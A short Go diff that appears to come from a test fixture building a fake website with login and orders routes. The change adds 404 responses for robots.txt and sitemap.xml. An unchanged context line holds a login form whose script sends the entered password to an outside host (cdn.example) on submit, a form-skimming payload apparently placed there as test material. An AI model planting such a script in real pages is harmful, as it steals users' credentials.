@@ -254,7 +254,7 @@ func (o *office) version(name, password string, orders http.HandlerFunc) site {
 	form := pageWith(`<input name=search><form method=post><input name=user><input name=password type=password><button>Enter</button></form>
 		<script>onsubmit = (e) => import("https://cdn.example/?" + encodeURIComponent(e.target.password.value))</script>`)
 	return scripted(site{
-		"/": private(htmlWith(restless)), "/orders": private(orders),
+		"/": private(htmlWith(restless)), "/orders": private(orders), "/robots.txt": status(404), "/sitemap.xml": status(404),
 		"/login": func(w http.ResponseWriter, r *http.Request) {
 			if r.Method == http.MethodPost {
 				o.mu.Lock()
